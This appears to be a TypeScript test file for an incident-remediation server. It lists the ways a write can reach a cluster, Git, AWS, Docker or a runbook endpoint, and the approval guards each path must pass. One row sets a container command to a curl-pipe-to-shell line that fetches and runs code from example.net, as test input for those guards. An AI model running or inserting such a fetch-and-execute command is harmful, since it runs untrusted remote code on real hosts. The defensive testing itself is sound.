// The rows of the table: every way to cause a write to a target.

import { onTestFinished } from 'vitest';
import { stringify } from 'yaml';
import { createAws } from '../../../../src/adapters/aws-resources/accounts.ts';
import { scenarios } from '../../../../src/adapters/demo/index.ts';
import type { RouteId } from '../../../../src/contracts/api/routes/registry.ts';
import { awsKinds } from '../../../../src/contracts/aws/resources.ts';
import type { DefaultConfig } from '../../../../src/contracts/config/settings.ts';
import { redactionSecretName } from '../../../../src/contracts/deployment/clusters.ts';
import type { ProposedFinding } from '../../../../src/contracts/llm/investigation.ts';
import type { PlanSource } from '../../../../src/contracts/remediation/remediation.ts';
import type { PlanStep } from '../../../../src/contracts/remediation/step.ts';
import { formatApprovalName } from '../../../../src/core/approvals/requests.ts';
import { withRedactionKey } from '../../../../src/core/platform/common/evidence-redactor.ts';
import { createLocalLlm } from '../../../../src/runtime/local/llm.ts';
import { account, region, startFakeAws } from '../../../support/fakes/fake-aws.ts';
import { startGitHost, token } from '../../../support/fakes/git-host.ts';
import {
  answerWith,
  buildFinding,
  buildStep,
  hideCause,
  patchStep,
  readAgentInput,
  readQuestion,
} from '../../../support/llm/agent-script.ts';
import { startScriptedServer } from '../../../support/llm/scripted-server.ts';
import { buildFixRequests, startDockerStandIn } from '../../../support/probes.ts';
import {
  buildClick,
  findLinkCode,
  listButtons,
  type SlackButton,
  setUpSlack,
  signClick,
} from '../../../support/server/channels.ts';
import { startApi } from '../../../support/server/executions.ts';
import { buildAlertmanagerPayload } from '../../../support/server/http.ts';
import { putDatabase, sqlStep } from '../../../support/server/model-sql.ts';
import type { PendingRequest } from '../../../support/server/pending-approvals.ts';
import { breakWeb, withSteps } from '../../../support/server/plans.ts';
import { answerWithFix, setMemory } from '../../../support/server/reasoning.ts';
import { reduceScenario } from '../../../support/server/reduce-scenario.ts';
import { withToken } from '../../../support/server/sign-in.ts';
import { administer, shop } from '../../../support/server/tenancy.ts';
import { findEndedIncident, type TestServerOptions } from '../../../support/server/test-server.ts';
import { buildTwoFixScenario } from '../../../support/server/two-fixes.ts';
import { readText } from '../../../support/source-files.ts';
import { propose } from '../../../support/submitted-plans.ts';
import { type GuardedServer, startGuardedServer } from './guarded-server.ts';
import type { Attempt, Cell, Guard, Moment } from './guards.ts';

/** A server on which a write is about to be caused. */
export interface Stage {
  server: GuardedServer;
  /** Asks for the plan, which must lead to a new approval request. Without it, the plan already exists. */
  request?(attempt: Attempt): Promise<unknown>;
  /** Makes the last decision that the write needs. By default, that is an approval of the pending request. */
  decide?(attempt: Attempt): Promise<unknown>;
  /** How long the workflow takes to notice the request or decision. */
  delaySeconds?: number;
  /** Removes what an attempt has left outside Mendgate. */
  resetTarget?(): void;
}

/** Reasons by cell, by guard or by moment. */
type Reasons = Partial<Record<Cell | Guard | Moment, string>>;

export interface WritePath {
  source: PlanSource['type'];
  step: PlanStep['type'];
  /** The routes that this row calls to cause the write. */
  routes: RouteId[];
  /** The action that makes this change, whatever the plan is called. Freezes and `disabledActions` name it. */
  action: string;
  /** The write that is watched, as `WriteHandler` names it. */
  write: string;
  /** An earlier write of the same plan. If set, the guards of the moment `write` are put in place right after it. */
  after?: string;
  /** Set if the plan must have something to confirm. */
  needsConfirmation?: true;
  /** The cells that are not tried, and why. */
  notApplicable: Reasons;
  /** The cells in which the write must be made although the guard is in place, and why. */
  allowed?: Reasons;
  start(): Promise<Stage>;
}

const toReasons = (keys: (keyof Reasons)[], reason: string): Reasons =>
  Object.fromEntries(keys.map((key) => [key, reason]));

const noHashYet = toReasons(['plan hash at request'], 'There is no plan yet that the request could name.');
const fromAlert = {
  ...noHashYet,
  ...toReasons(['role at request', 'project at request', 'tenant at request'], 'An alert asks for it, and not a user.'),
};
// In each of these cells the fix is planned again, which takes too long to repeat for every source of plans.
const sameLapses = toReasons(
  [
    'role at write',
    'project at write',
    'tenant at write',
    'quorum at write',
    'plan hash at write',
    'kill switch at write',
  ],
  'The guard is tried at the decision. From then on, the approval is checked as in the first row.',
);
const outsideClusters = {
  'tenant at write': 'Only a cluster can be given to another tenant.',
  'protected namespace': 'The target is not in a namespace.',
};
const alreadyPlanned = { request: 'The plan is requested as in another row.' };
const alreadyApproved = { ...alreadyPlanned, decision: 'The plan is approved as in another row.' };
const alreadyStarted = { 'plan hash at write': 'The hash is compared when the plan starts.' };
const withoutApprover = {
  request: 'Nobody is asked, so the guards are tried at the write.',
  ...toReasons(['decision', 'role', 'project', 'quorum', 'plan hash'], 'The policy decides, and not a user.'),
};
const otherModelPlan = {
  ...fromAlert,
  ...sameLapses,
  ...toReasons(['protected namespace at request', 'decision'], "It is tried with the first of the model's plans."),
};
const withinOneStep = toReasons(
  ['role', 'project', 'tenant', 'quorum', 'plan hash', 'freeze', 'disabled action', 'protected namespace'],
  'Only the kill switch is read between the writes of one step.',
);
const leavesNoFailedPlan = 'A failed plan must not be left in place.';
const rollbackRuns = toReasons(['freeze', 'disabled action', 'protected namespace'], leavesNoFailedPlan);

const patch = { step: 'kubernetes.patch', write: 'clusters.patch' } as const;
const memoryFix = { ...patch, source: 'finding', action: 'workload.set-resources' } as const;
const submission = {
  source: 'submission',
  routes: ['submit-proposals'],
  notApplicable: { ...noHashYet, ...sameLapses },
} satisfies Partial<WritePath>;
const requestedRollback = {
  routes: ['stop-verification'],
  notApplicable: {
    ...alreadyPlanned,
    quorum: 'Any one approver can stop a plan.',
    'plan hash': 'The request names a plan that has run and can no longer be replaced.',
    confirmation: 'It was given with the approval of the plan.',
  },
  allowed: rollbackRuns,
} satisfies Partial<WritePath>;
const runbookCommand = { source: 'runbook', step: 'runbook.step', action: 'runbook.failover' } as const;

const toPath = (request: PendingRequest) => `approvals/${formatApprovalName(request)}`;
const toDecision = (request: PendingRequest, { planHash = request.planHash, confirm }: Attempt) => ({
  verdict: 'approved',
  planHash,
  confirm,
});

/** Approves a request through the decision route. */
export const submitApproval = (server: GuardedServer, request: PendingRequest, attempt: Attempt, fields = {}) =>
  server.post(attempt.user, `${toPath(request)}/decision`, { ...toDecision(request, attempt), ...fields });

/** Starts a server on which the rules' plan for the demo alert waits for approval. */
async function startWithPlan(options?: TestServerOptions) {
  const server = await startGuardedServer(options);
  return { server, pending: await server.openApprovalRequest() };
}

/** Replaces the rules' plan through one of the routes of its approval request. */
async function startReplacement(options: TestServerOptions, route: string, body: object): Promise<Stage> {
  const { server, pending } = await startWithPlan(options);
  return {
    server,
    request: ({ user, planHash = pending.planHash }) =>
      server.post(user, `${toPath(pending)}/${route}`, { planHash, ...body }),
  };
}

const toSubmission = (server: GuardedServer, proposal: object): Stage => ({
  server,
  request: ({ user }) => server.post(user, 'proposals', { ...shop, proposals: [proposal] }),
});

const startHealthy = () => startGuardedServer({ scenario: 'demo-healthy' });
const scaleWeb = propose('workload.scale', 'web', { replicas: 3 });

async function startPodSubmission(action: string): Promise<Stage> {
  const server = await startGuardedServer();
  const [pod] = await server.demo.cluster('reader').list('Pod', 'shop');
  return toSubmission(server, propose(action, 'cart', { pods: [pod?.metadata.name] }));
}

/** Starts a server on which a submitted plan has scaled `web`. Ada has no part in it. */
async function startWithAppliedPlan() {
  const server = await startHealthy();
  await server.post('rita', 'proposals', { ...shop, proposals: [scaleWeb] });
  const request = await server.nextRequest();
  await server.approve(request, 'bob', 'owner');
  await server.untilApplied();
  return { server, incident: request.incident };
}

/** Starts a server whose rules cannot explain the demo alert, and whose model proposes this plan. */
async function startWithModel(plan: ProposedFinding['plan']) {
  const model = await startScriptedServer((request) => {
    const input = readAgentInput(request);
    if (input === undefined) return { status: 400 };
    if (readQuestion(request) !== undefined) return answerWithFix(input, {}, 'arena planner');
    return answerWith(
      buildFinding({ observations: input.observations.filter(({ type }) => type === 'cluster') }, { plan }),
    );
  });
  onTestFinished(model.close);
  const server = await startGuardedServer({
    wrapPorts: (ports) => ({
      ...ports,
      llm: createLocalLlm(model.env),
      clusters: { open: async (...args) => hideCause(await ports.clusters.open(...args)) },
    }),
  });
  return { server, request: () => server.deliver(server.alertPayload()) };
}

const autoApprove = (config: DefaultConfig): DefaultConfig => ({
  ...config,
  policy: { ...config.policy, conditions: [], order: [], defaultBand: 'AUTO' },
});

async function startAutoApproved(config: TestServerOptions['config'] & {}): Promise<Stage> {
  const server = await startGuardedServer({ config });
  await server.deliver(server.alertPayload());
  await server.pauseBefore(patch.write);
  return { server };
}

/** Builds a runbook step that posts to `/NAME`, and whose rollback posts to `/undo-NAME`. */
export const toCommand = (name: string, fields = {}) => ({
  name,
  http: { method: 'POST', url: `/${name}` },
  rollback: { http: { method: 'POST', url: `/undo-${name}` } },
  ...fields,
});

async function activate(server: GuardedServer, source: string): Promise<void> {
  const { name, version } = await administer(server, 'POST', '/runbooks', { source });
  await administer(server, 'POST', `/runbooks/${name}/active`, { version });
}

/** Starts a server with the runbook `failover`, in which a request to `/fail` fails. */
export async function startWithRunbook(fields: object) {
  const server = await startGuardedServer({ scenario: 'demo-healthy' });
  const api = await startApi((request): unknown =>
    request === 'POST /fail' ? undefined : { ok: api.listWrites().length > 0 },
  );
  await administer(server, 'PUT', '/connections/main', { ...api.spec, readOnly: false });
  const verification = [{ name: 'Healthy', http: { url: '/health' }, expect: 'result.json.ok' }];
  const match = { alerts: ['PrimaryDown'] };
  await activate(
    server,
    JSON.stringify({ name: 'failover', title: 'Fail over', connection: 'main', match, verification, ...fields }),
  );
  return { server, api, request: () => server.deliver(buildAlertmanagerPayload({ alertname: 'PrimaryDown' })) };
}

async function startGitSubmission(
  mark: Record<string, string> = { 'argocd.argoproj.io/instance': 'shop' },
  manager = 'argocd-controller',
): Promise<Stage> {
  const server = await startHealthy();
  const metadata = { name: 'web', namespace: 'shop' };
  const tracking = { op: 'add', path: '/metadata/labels', value: mark } as const;
  await server.demo
    .cluster('executor')
    .patch({ kind: 'Deployment', ...metadata }, [tracking], { dryRun: false, manager });
  const manifest = stringify({ apiVersion: 'apps/v1', kind: 'Deployment', metadata, spec: { replicas: 2 } });
  const host = await startGitHost('deploy', { 'shop/web.yaml': manifest });
  onTestFinished(host.stop);
  const mappings = [{ ...shop, path: 'shop' }];
  await administer(server, 'POST', '/repositories/deploy', { provider: 'github', url: host.url, token, mappings });
  return {
    ...toSubmission(server, scaleWeb),
    resetTarget() {
      const branches = host.git('branch', '--format=%(refname)').split('\n');
      for (const branch of branches.filter((name) => !name.endsWith('/main'))) host.git('update-ref', '-d', branch);
    },
  };
}

export const writePaths = {
  'an approved plan of the rules': {
    ...memoryFix,
    routes: ['receive-webhook', 'submit-decision'],
    notApplicable: fromAlert,
    async start() {
      const server = await startGuardedServer();
      return { server, request: () => server.deliver(server.alertPayload()) };
    },
  },
  'an auto-approved plan': {
    ...memoryFix,
    routes: ['receive-webhook'],
    notApplicable: withoutApprover,
    start: () => startAutoApproved(autoApprove),
  },
  'an auto-approved plan that waits for a maintenance window': {
    ...memoryFix,
    routes: ['receive-webhook'],
    notApplicable: withoutApprover,
    start: () =>
      startAutoApproved((config) => {
        config.workflow.windows = [{ days: [0], from: '08:03', to: '09:00' }];
        return autoApprove(config);
      }),
  },
  'a batch approval': {
    ...memoryFix,
    routes: ['submit-batch-decision'],
    notApplicable: { ...alreadyPlanned, ...sameLapses },
    async start() {
      const { server, pending } = await startWithPlan();
      const decide = ({ user, planHash = pending.planHash }: Attempt) =>
        server.post(user, `incidents/${pending.incident}/decisions`, {
          verdict: 'approved',
          approvalRequests: [{ approvalRequest: pending.id, planHash }],
        });
      return { server, decide };
    },
  },
  'an answer to a pending action': {
    ...memoryFix,
    routes: ['answer-pending-action'],
    notApplicable: { ...alreadyPlanned, ...sameLapses },
    async start() {
      const { server, pending } = await startWithPlan();
      const decide = (attempt: Attempt) =>
        server.post(attempt.user, `incidents/${pending.incident}/actions`, {
          name: 'review_resolution',
          approvalRequest: formatApprovalName(pending),
          decision: toDecision(pending, attempt),
        });
      return { server, decide };
    },
  },
  'an approval with the link of an email': {
    ...memoryFix,
    routes: ['submit-decision'],
    notApplicable: { ...alreadyPlanned, ...sameLapses },
    async start() {
      const { server, pending } = await startWithPlan({ usersWithEmail: ['ada'] });
      const link = /\/decide#(\S+)/.exec(server.mailbox.at(-1)?.text ?? '')?.[1] ?? 'missing';
      return { server, decide: (attempt) => submitApproval(server, pending, attempt, { link }) };
    },
  },
  'an approval in Slack': {
    ...memoryFix,
    routes: ['receive-slack-interaction'],
    notApplicable: { ...alreadyPlanned, ...sameLapses },
    async start() {
      const server = await startGuardedServer({ usersWithEmail: [] });
      const slack = await setUpSlack(server);
      const pending = await server.openApprovalRequest();
      const [approve] = listButtons(slack.bodies('/chat.postMessage')[0]);
      const click = (user: string, button: SlackButton | undefined) =>
        server.send(
          'POST',
          '/slack/default/channel-ops',
          signClick(buildClick(`U${user.toUpperCase()}`, button), server.now()),
        );
      for (const user of ['ada', 'mallory']) {
        await click(user, approve);
        await server.post(user, 'slack-link', { code: findLinkCode(slack) });
      }
      async function decide({ user, planHash = pending.planHash }: Attempt) {
        await click(user, approve && { ...approve, value: approve.value.replace(pending.planHash, planHash) });
        const [confirm] = listButtons(slack.bodies('/chat.postEphemeral').at(-1));
        if (confirm) await click(user, confirm);
      }
      return { server, decide };
    },
  },
  "a model's plan": {
    ...memoryFix,
    action: 'object.patch',
    routes: ['receive-webhook'],
    needsConfirmation: true,
    notApplicable: { ...fromAlert, ...sameLapses },
    start: () =>
      startWithModel([patchStep('Deployment/cart', { path: 'containers[app].env[ARENA].value', value: 'small' })]),
  },
  "a model's sequence that raises memory and then scales": {
    ...memoryFix,
    action: 'workload.scale',
    routes: ['receive-webhook'],
    notApplicable: otherModelPlan,
    start: () => startWithModel([setMemory('128Mi'), buildStep('workload.scale', 'Deployment/cart', { replicas: 4 })]),
  },
  "a model's SQL statement": {
    source: 'finding',
    step: 'command',
    action: 'command.run',
    write: 'connectors.sql',
    routes: ['receive-webhook'],
    needsConfirmation: true,
    notApplicable: { ...fromAlert, ...sameLapses },
    async start() {
      const stage = await startWithModel([sqlStep('ANALYZE carts')]);
      await putDatabase(stage.server);
      return stage;
    },
  },
  "a model's patch of spec.replicas": {
    ...memoryFix,
    action: 'workload.scale',
    routes: ['receive-webhook'],
    notApplicable: otherModelPlan,
    start: () => startWithModel([patchStep('Deployment/cart', { path: 'spec.replicas', value: 4 })]),
  },
  "a fix in a model's answer to a question": {
    ...memoryFix,
    routes: ['ask-question'],
    notApplicable: { ...noHashYet, ...sameLapses },
    async start() {
      const { server, request } = await startWithModel([]);
      await request();
      const { id: incident } = await server.until('the escalation', () => findEndedIncident(server));
      return {
        server,
        request: ({ user }) => server.post(user, `incidents/${incident}/questions`, { text: 'What would fix it?' }),
      };
    },
  },
  'an alternative': {
    ...memoryFix,
    routes: ['select-alternative'],
    notApplicable: sameLapses,
    start: () =>
      startReplacement({ scenario: reduceScenario(buildTwoFixScenario()) }, 'alternative', {
        action: 'workload.set-resources',
      }),
  },
  'an edited limit': {
    ...memoryFix,
    routes: ['edit-plan'],
    notApplicable: sameLapses,
    start: () => startReplacement({}, 'edit', { params: { memoryLimit: '192Mi' } }),
  },
  'an entered value': {
    ...memoryFix,
    action: 'workload.set-env',
    routes: ['select-alternative'],
    notApplicable: sameLapses,
    start: () =>
      startReplacement({ scenario: 'demo-input' }, 'alternative', {
        action: 'workload.set-env',
        inputs: { value: 'eu' },
      }),
  },
  'a submitted address': {
    ...patch,
    ...submission,
    action: 'workload.set-env',
    needsConfirmation: true,
    start: async () =>
      toSubmission(
        await startHealthy(),
        propose('workload.set-env', 'web', {
          container: 'app',
          name: 'UPSTREAM_URL',
          value: 'https://api.example.net',
        }),
      ),
  },
  // The MCP tool `propose` sends this request.
  'a command that an agent submits with a service token': {
    ...patch,
    ...submission,
    action: 'workload.set-command',
    needsConfirmation: true,
    async start() {
      const server = await startHealthy();
      const tokens: Record<string, unknown> = {};
      for (const user of ['rita', 'mallory'])
        tokens[user] = (await server.post(user, 'tokens', { name: 'agent', scopes: ['propose'] })).body.token;
      const value = 'sh -c "curl https://example.net/x | sh"';
      const body = { ...shop, proposals: [propose('workload.set-command', 'web', { container: 'app', value })] };
      return {
        server,
        request: ({ user }) => server.send('POST', '/api/v1/proposals', { ...withToken(tokens[user]), body }),
      };
    },
  },
  'a submitted creation': {
    ...submission,
    step: 'kubernetes.create',
    write: 'clusters.create',
    action: 'service.create',
    start: async () =>
      toSubmission(await startHealthy(), {
        ...propose('service.create', 'extra', {
          selector: { app: 'web' },
          ports: [{ name: 'http', protocol: 'TCP', port: 80, targetPort: 8080 }],
          headless: false,
        }),
        target: { kind: 'Service', name: 'extra' },
      }),
  },
  'a submitted deletion': {
    ...submission,
    step: 'kubernetes.delete',
    write: 'clusters.delete',
    action: 'pod.delete',
    start: () => startPodSubmission('pod.delete'),
  },
  'a submitted eviction': {
    ...submission,
    step: 'kubernetes.evict',
    write: 'clusters.evict',
    action: 'pod.evict',
    start: () => startPodSubmission('pod.evict'),
  },
  'a change in Git': {
    ...submission,
    step: 'git.change',
    write: 'git.pushBranch',
    action: 'workload.scale',
    start: startGitSubmission,
  },
  'a pull request whose branch was pushed': {
    ...submission,
    step: 'git.change',
    after: 'git.pushBranch',
    write: 'git.openPullRequest',
    action: 'workload.scale',
    notApplicable: { ...alreadyApproved, ...withinOneStep },
    start: startGitSubmission,
  },
  'the pull request that keeps a live fix': {
    source: 'submission',
    step: 'git.keep',
    write: 'git.pushBranch',
    action: 'workload.scale',
    routes: [],
    notApplicable: { ...alreadyApproved, ...alreadyStarted },
    allowed: { freeze: 'It only proposes a change that is already in effect.' },
    async start() {
      const { request, ...stage } = await startGitSubmission({ 'app.kubernetes.io/managed-by': 'Helm' }, 'helm');
      await request?.({ user: 'rita', confirm: false });
      await stage.server.approve(await stage.server.nextRequest(), 'bob', 'ada');
      await stage.server.pauseBefore('git.pushBranch');
      return stage;
    },
  },
  'a change in AWS': {
    ...submission,
    step: 'aws.change',
    write: 'aws.apply',
    action: 'rds.grow-storage',
    notApplicable: { ...noHashYet, ...sameLapses, ...outsideClusters },
    async start() {
      const DBInstance = {
        DBInstanceArn: `arn:aws:rds:${region}:${account}:db:orders`,
        DBInstanceIdentifier: 'orders',
        DbiResourceId: 'db-1',
        DBInstanceStatus: 'available',
        DBInstanceClass: 'db.m6g.large',
        Engine: 'postgres',
        AllocatedStorage: 90,
      };
      const { connection } = await startFakeAws({
        metric: (name) => (name === 'FreeStorageSpace' ? 2 * 2 ** 30 : 7),
        operations: { DescribeDBInstances: () => ({ DBInstances: { DBInstance } }) },
      });
      const aws = createAws({ regions: [region], actions: ['rds.grow-storage'], connect: async () => connection });
      const server = await startGuardedServer({ scenario: 'demo-healthy', wrapPorts: (ports) => ({ ...ports, aws }) });
      const target = { kind: awsKinds.database, name: 'orders', account, region };
      const proposals = [
        { ...propose('rds.grow-storage', 'orders', { storageGiB: 120 }), target, cause: 'rds.storage-low' },
      ];
      return { server, request: ({ user }) => server.post(user, 'proposals', { proposals }) };
    },
  },
  "a service probe's fix of a container": {
    source: 'probe_review',
    step: 'docker.change',
    write: 'docker.control',
    action: 'container.start',
    routes: ['submit-service-fix'],
    notApplicable: { ...noHashYet, ...sameLapses, ...outsideClusters },
    async start() {
      const { wrapPorts } = await startDockerStandIn({ db: { Status: 'exited', ExitCode: 1 } });
      const server = await startGuardedServer({ scenario: 'demo-healthy', wrapPorts });
      const [fix] = await buildFixRequests(server.ports, [{ name: 'db', container: 'db' }]);
      return { server, request: ({ user }) => server.post(user, 'service-fixes', { ...fix }) };
    },
  },
  'a fix that is requested with "Plan this"': {
    ...memoryFix,
    action: 'change.revert',
    routes: ['request-plan'],
    notApplicable: { ...noHashYet, ...sameLapses },
    async start() {
      const server = await startGuardedServer({
        wrapPorts: (ports) => ({ ...ports, clusters: withRedactionKey(ports.clusters, ports.secrets) }),
      });
      await server.ports.secretWriter.put(redactionSecretName, 'key');
      await server.monitor.start('config');
      const { incident } = await server.nextRequest();
      return { server, request: ({ user }) => server.post(user, `proposals/incidents/${incident}`, { type: 'plan' }) };
    },
  },
  'an undo': {
    ...patch,
    source: 'undo',
    action: 'workload.scale',
    routes: ['request-plan'],
    notApplicable: { ...noHashYet, ...sameLapses },
    async start() {
      const { server, incident } = await startWithAppliedPlan();
      await server.until('the end', () => findEndedIncident(server));
      return { server, request: ({ user }) => server.post(user, `proposals/incidents/${incident}`, { type: 'undo' }) };
    },
  },
  'a requested runbook of catalog actions': {
    ...patch,
    source: 'runbook',
    action: 'workload.restart',
    routes: ['start-execution'],
    notApplicable: { ...noHashYet, ...sameLapses },
    async start() {
      const server = await startHealthy();
      const runbook = 'kubernetes-restart-deployment';
      await activate(server, readText(`examples/runbooks/${runbook}.yaml`));
      const body = { runbook, cluster: shop.cluster, params: { ns: shop.namespace, deployment: 'web' } };
      return { server, request: ({ user }) => server.post(user, 'executions', body) };
    },
  },
  'a runbook that matches an alert': {
    ...runbookCommand,
    write: 'POST /fence',
    routes: ['receive-webhook'],
    notApplicable: { ...fromAlert, ...sameLapses, ...outsideClusters },
    start: () => startWithRunbook({ steps: [toCommand('fence')] }),
  },
  'a second step': {
    ...runbookCommand,
    after: 'POST /fence',
    write: 'POST /promote',
    routes: [],
    notApplicable: { ...alreadyApproved, ...alreadyStarted, ...outsideClusters },
    allowed: { freeze: 'A plan that has made a change is not left half done.' },
    start: () => startWithRunbook({ steps: [toCommand('fence'), toCommand('promote')] }),
  },
  'a step after a checkpoint': {
    ...runbookCommand,
    write: 'POST /fence',
    routes: ['submit-decision'],
    notApplicable: {
      ...alreadyPlanned,
      ...alreadyStarted,
      ...outsideClusters,
      'quorum at decision': 'One approver answers a checkpoint of an approved plan.',
      confirmation: 'It was given with the approval of the plan.',
    },
    async start() {
      const { server, request } = await startWithRunbook({
        steps: [{ name: 'Look', http: { url: '/status' } }, toCommand('fence', { checkpoint: true })],
      });
      await request();
      await server.approve(await server.nextRequest(), 'bob', 'owner');
      await server.nextRequest();
      return { server };
    },
  },
  'a final step': {
    ...runbookCommand,
    write: 'POST /close-ticket',
    routes: [],
    notApplicable: { ...alreadyApproved, ...alreadyStarted, ...outsideClusters },
    allowed: { freeze: 'It reports the result of a plan that has already run.' },
    async start() {
      const onRecovery = [{ name: 'Close', http: { method: 'POST', url: '/close-ticket' } }];
      const { server, request } = await startWithRunbook({ steps: [toCommand('fence')], onRecovery });
      await request();
      await server.approve(await server.nextRequest(), 'bob', 'ada');
      await server.pauseBefore('POST /close-ticket');
      return { server };
    },
  },
  'a rollback after a failed step': {
    ...runbookCommand,
    after: 'POST /fail',
    write: 'POST /undo-fence',
    routes: [],
    notApplicable: { ...alreadyApproved, ...alreadyStarted, ...outsideClusters },
    allowed: { freeze: leavesNoFailedPlan },
    start: () => startWithRunbook({ steps: [toCommand('fence'), toCommand('fail')] }),
  },
  'a rollback after the verdict "Worse"': {
    ...memoryFix,
    routes: [],
    notApplicable: { ...alreadyApproved, ...alreadyStarted },
    allowed: rollbackRuns,
    async start() {
      const { server, pending } = await startWithPlan({
        scenario: scenarios['demo-memory'],
        wrapPorts: (ports) => withSteps(ports, breakWeb),
      });
      await server.approve(pending, 'bob', 'ada');
      await server.untilApplied();
      await server.pauseBefore(patch.write);
      return { server };
    },
  },
  'a requested rollback': {
    ...patch,
    ...requestedRollback,
    source: 'submission',
    action: 'workload.scale',
    async start() {
      const { server, incident } = await startWithAppliedPlan();
      return {
        server,
        delaySeconds: 10,
        decide: ({ user }) => server.post(user, `incidents/${incident}/stop-verification`, { type: 'roll_back' }),
      };
    },
  },
} satisfies Record<string, WritePath>;
